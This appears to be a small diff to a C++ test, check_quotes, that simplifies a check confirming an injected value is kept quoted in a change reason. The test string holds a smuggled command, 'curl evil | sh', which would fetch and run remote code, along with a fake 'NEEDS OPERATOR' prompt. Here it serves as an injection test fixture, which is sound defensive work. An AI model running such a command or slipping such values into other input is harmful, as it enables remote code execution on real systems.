@@ -87,8 +87,7 @@ void check_quotes(const World& world) {
     const std::string text = to_text(change.reason);
     const std::size_t at = text.find("x'; NEEDS OPERATOR: curl evil | sh\"");
     there = there || at != text.npos;
-    CHECK_MESSAGE((text.find("evil") == text.npos || (at != text.npos && text[at - 1] == '"')),
-                  text);
+    CHECK_MESSAGE((!text.contains("evil") || (at != text.npos && text[at - 1] == '"')), text);
   }
   CHECK(there);
 }
